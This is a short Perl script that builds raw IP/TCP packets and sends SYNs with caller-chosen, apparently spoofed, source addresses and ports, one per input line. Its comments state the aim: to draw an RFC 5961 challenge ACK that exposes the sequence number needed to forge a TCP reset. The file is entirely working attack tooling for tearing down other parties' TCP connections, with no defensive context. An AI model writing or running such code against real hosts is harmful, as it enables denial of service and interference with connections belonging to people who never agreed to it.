# Sends a SYN without a window for each line of input: FROM_ADDRESS FROM_PORT TO_ADDRESS TO_PORT. A socket with that
# connection answers with an ACK (RFC 5961, section 4), which shows the sequence number that a reset needs.
# Node has no raw sockets. The kernel fills in the length, id and checksum of the IP header: see raw(7).
use Socket qw(AF_INET SOCK_RAW inet_aton pack_sockaddr_in);
my ($tcp, $raw, $syn) = (6, 255, 2);
socket(my $socket, AF_INET, SOCK_RAW, $raw) or die "$!\n";
while (<STDIN>) {
  my ($from, $from_port, $to, $to_port) = split;
  my $ends = inet_aton($from) . inet_aton($to);
  my $segment = pack('n n N N C C n n n', $from_port, $to_port, 0, 0, 5 << 4, $syn, 0, 0, 0);
  my $sum = unpack('%32n*', $ends . pack('n n', $tcp, length $segment) . $segment);
  $sum = ($sum & 0xffff) + ($sum >> 16) while $sum > 0xffff;
  substr($segment, 16, 2) = pack('n', ~$sum & 0xffff);
  my $header = pack('C C n n n C C n', 0x45, 0, 0, 0, 0, 64, $tcp, 0) . $ends;
  send($socket, $header . $segment, 0, pack_sockaddr_in(0, inet_aton($to)));
}
